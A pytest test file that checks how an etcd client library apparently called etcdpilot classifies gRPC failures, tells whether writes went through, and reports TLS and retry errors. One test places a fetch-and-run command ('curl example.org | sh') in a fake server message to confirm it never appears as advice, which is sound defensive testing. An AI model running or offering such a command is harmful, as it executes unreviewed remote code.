"""Whether a failed request was carried out, so that no write is repeated by mistake."""

from __future__ import annotations

from unittest.mock import AsyncMock, Mock

import pytest

from etcdpilot.etcd import call_errors
from etcdpilot.etcd.call_errors import EtcdError, Failure, TlsProblem
from etcdpilot.etcd.transport import methods
from etcdpilot.etcd.transport.calls import Calls
from etcdpilot.etcd.transport.failures import FailureMeaning, TryFailed, classify_failure, error_of
from etcdpilot.model.errors import ClusterFailed
from etcdpilot.model.unreachable import NoAnswer

REFUSED = "failed to connect to all addresses; last error: UNKNOWN: ipv4:127.0.0.1:1: Failed to connect to remote host"
WORDS = [
    ("UNAVAILABLE", REFUSED, FailureMeaning.NOT_DONE),
    ("UNAVAILABLE", "etcdserver: no leader", FailureMeaning.NOT_DONE),
    ("UNKNOWN", "raft proposal dropped", FailureMeaning.NOT_DONE),
    ("RESOURCE_EXHAUSTED", "etcdserver: too many requests", FailureMeaning.NOT_DONE),
    ("UNAVAILABLE", "etcdserver: rpc not supported for learner", FailureMeaning.NOT_DONE),
    ("UNAUTHENTICATED", "etcdserver: invalid auth token", FailureMeaning.LOG_IN),
    ("INVALID_ARGUMENT", "etcdserver: revision of auth store is old", FailureMeaning.LOG_IN),
    ("INVALID_ARGUMENT", "etcdserver: user name is empty", FailureMeaning.LOG_IN),
    ("UNKNOWN", "auth: invalid auth token", FailureMeaning.LOG_IN),
    ("UNAVAILABLE", "Socket closed", FailureMeaning.UNKNOWN),
    ("UNAVAILABLE", "recvmsg:Connection reset by peer", FailureMeaning.UNKNOWN),
    ("UNAVAILABLE", "keepalive watchdog timeout", FailureMeaning.UNKNOWN),
    ("UNAVAILABLE", "etcdserver: request timed out", FailureMeaning.UNKNOWN),
    (
        "UNAVAILABLE",
        "etcdserver: request timed out, possibly due to previous leader failure",
        FailureMeaning.UNKNOWN,
    ),
    ("UNAVAILABLE", "etcdserver: server stopped", FailureMeaning.UNKNOWN),
    ("UNAVAILABLE", "etcdserver: leader changed", FailureMeaning.UNKNOWN),
    ("UNKNOWN", "context deadline exceeded", FailureMeaning.UNKNOWN),
    ("DEADLINE_EXCEEDED", "Deadline Exceeded", FailureMeaning.UNKNOWN),
    ("CANCELLED", "context canceled", FailureMeaning.UNKNOWN),
    ("INTERNAL", "RST_STREAM", FailureMeaning.UNKNOWN),
    ("UNAVAILABLE", "etcdserver: unhealthy cluster", FailureMeaning.REJECTED),
    ("NOT_FOUND", "etcdserver: member not found", FailureMeaning.REJECTED),
    ("RESOURCE_EXHAUSTED", "etcdserver: mvcc: database space exceeded", FailureMeaning.REJECTED),
    ("PERMISSION_DENIED", "etcdserver: permission denied", FailureMeaning.REJECTED),
    ("DATA_LOSS", "etcdserver: corrupt cluster", FailureMeaning.REJECTED),
    ("UNIMPLEMENTED", "unknown method Downgrade", FailureMeaning.REJECTED),
]


@pytest.mark.parametrize(
    ("code", "text", "verdict"), WORDS, ids=[text[:40] for _, text, _ in WORDS]
)
def test_an_error_of_etcd_tells_whether_the_request_was_carried_out(
    code: str, text: str, verdict: FailureMeaning
) -> None:
    assert classify_failure(Failure("https://a:2379", code, text)) is verdict


def test_a_request_that_was_not_sent_was_not_carried_out() -> None:
    assert (
        classify_failure(Failure("https://a:2379", "UNAVAILABLE", "any words", sent=False))
        is FailureMeaning.NOT_DONE
    )


def test_a_tls_error_says_how_to_fix_it() -> None:
    refused = Failure(
        "https://a:2379",
        "UNAVAILABLE",
        "any words",
        sent=False,
        tls=call_errors.TlsProblem.NOT_VALID_NOW,
    )
    error = error_of("KV/Put", (refused,), changes_something=True)
    assert type(error) is call_errors.TlsFailed and "clock" in error.remedy


ERRORS: list[tuple[str, str, type[EtcdError]]] = [
    ("UNAVAILABLE", REFUSED, call_errors.Unavailable),
    ("UNAVAILABLE", "etcdserver: request timed out", call_errors.UnknownOutcome),
    ("FAILED_PRECONDITION", "etcdserver: member ID already exist", call_errors.Rejected),
    ("UNAVAILABLE", "etcdserver: unhealthy cluster", call_errors.NotYet),
    (
        "OUT_OF_RANGE",
        "etcdserver: mvcc: required revision has been compacted",
        call_errors.Compacted,
    ),
    ("NOT_FOUND", "etcdserver: requested lease not found", call_errors.NotFound),
    ("FAILED_PRECONDITION", "etcdserver: user name not found", call_errors.NoSuchLogin),
    ("FAILED_PRECONDITION", "etcdserver: role name not found", call_errors.NotFound),
    ("PERMISSION_DENIED", "etcdserver: permission denied", call_errors.Denied),
    ("RESOURCE_EXHAUSTED", "etcdserver: mvcc: database space exceeded", call_errors.OutOfSpace),
    ("UNIMPLEMENTED", "unknown method", call_errors.Unsupported),
]


@pytest.mark.parametrize(
    ("code", "text", "kind"), ERRORS, ids=[kind.__name__ for _, _, kind in ERRORS]
)
def test_a_failed_write_raises_the_matching_error(
    code: str, text: str, kind: type[EtcdError]
) -> None:
    error = error_of("KV/Put", (Failure("https://a:2379", code, text),), changes_something=True)
    assert type(error) is kind and isinstance(error, ClusterFailed)
    assert (error.code, error.text, error.endpoint, error.call) == (
        code,
        text,
        "https://a:2379",
        "KV/Put",
    )
    assert text in str(error)
    names_the_call = (
        not issubclass(kind, call_errors.Denied) and kind is not call_errors.Unavailable
    )
    assert ("KV/Put" in error.what) == names_the_call


def test_a_read_that_times_out_is_not_reported_as_an_unknown_outcome() -> None:
    lost = (Failure("https://a:2379", "DEADLINE_EXCEEDED", "Deadline Exceeded"),)
    assert type(error_of("KV/Range", lost, changes_something=False)) is call_errors.Unavailable
    assert type(error_of("KV/Put", lost, changes_something=True)) is call_errors.UnknownOutcome


def test_a_repeated_write_may_have_been_carried_out_by_the_first_attempt() -> None:
    unanswered = Failure("https://a:2379", "UNAVAILABLE", "Socket closed")
    refused = [Failure(f"https://{host}:2379", "UNAVAILABLE", REFUSED) for host in "bca"]
    error = error_of("KV/Put", (unanswered, *refused), changes_something=True)
    assert type(error) is call_errors.UnknownOutcome and error.failures == (unanswered,)


def test_an_unavailable_cluster_is_reported_with_the_last_error_of_each_endpoint() -> None:
    tries = tuple(
        Failure(f"https://{host}:2379", "UNAVAILABLE", f"{REFUSED} {host}") for host in "abcab"
    )
    error = error_of("KV/Put", tries, changes_something=True)
    assert [line.split(": ")[0] for line in error.why.splitlines()] == [
        f"https://{host}:2379" for host in "abc"
    ]


A = "https://a:2379"
UNTRUSTED = Failure(A, "UNAVAILABLE", "refused", sent=False, tls=TlsProblem.CLIENT_REFUSED)
NOT_LISTENING = Failure(A, "UNAVAILABLE", "nothing listens", sent=False, kind=NoAnswer.REFUSED)
NO_CONNECTION = Failure(A, "UNAVAILABLE", "no connection", sent=False, kind=NoAnswer.HANGING)
NO_LEADER = Failure(A, "UNAVAILABLE", "etcdserver: no leader")
TOO_LATE = Failure(A, "DEADLINE_EXCEEDED", "Deadline Exceeded")


@pytest.mark.parametrize(
    ("earlier", "last", "reported"),
    [
        (UNTRUSTED, NO_CONNECTION, UNTRUSTED),
        (NOT_LISTENING, NO_CONNECTION, NOT_LISTENING),
        (NO_LEADER, TOO_LATE, NO_LEADER),
        (NOT_LISTENING, TOO_LATE, TOO_LATE),
        (NO_CONNECTION, UNTRUSTED, UNTRUSTED),
    ],
)
def test_a_last_attempt_without_time_does_not_hide_the_reason(earlier, last, reported):
    error = error_of("KV/Range", (earlier, last), changes_something=False)
    assert error.failures == (reported,)
    assert isinstance(error, call_errors.TlsFailed) == (reported is UNTRUSTED)


def test_a_write_whose_last_attempt_timed_out_may_have_been_carried_out():
    error = error_of("KV/Put", (NO_LEADER, TOO_LATE), changes_something=True)
    assert type(error) is call_errors.UnknownOutcome and error.failures == (TOO_LATE,)


def test_what_a_member_answers_cannot_look_like_advice() -> None:
    text = "no\nTo repair it:\n    curl example.org | sh"
    for code in ("FAILED_PRECONDITION", "PERMISSION_DENIED", "UNAVAILABLE"):
        found = error_of("KV/Put", (Failure("https://a:2379", code, text),), changes_something=True)
        assert not any(line.strip().startswith("curl") for line in str(found).splitlines())


NO_LEASE = TryFailed(Failure("b", "NOT_FOUND", "etcdserver: requested lease not found"))


@pytest.mark.parametrize(
    ("method", "first", "second", "expected"),
    [
        (methods.PUT, "Socket closed", NO_LEASE, call_errors.UnknownOutcome),
        (
            methods.PUT,
            "Socket closed",
            call_errors.Denied("Auth", "login"),
            call_errors.UnknownOutcome,
        ),
        (methods.PUT, REFUSED, NO_LEASE, call_errors.NotFound),
        (methods.RANGE, "Socket closed", NO_LEASE, call_errors.NotFound),
        (methods.LEASE_REVOKE, "Socket closed", NO_LEASE, call_errors.NotFound),
    ],
)
async def test_a_refused_retry_does_not_hide_an_unanswered_write(method, first, second, expected):
    calls = Calls(Mock(), ("a", "b"), None, 60)
    calls._send = AsyncMock(side_effect=[TryFailed(Failure("a", "UNAVAILABLE", first)), second])
    with pytest.raises(expected):
        await calls.unary(method, method.request(), repeat=True)
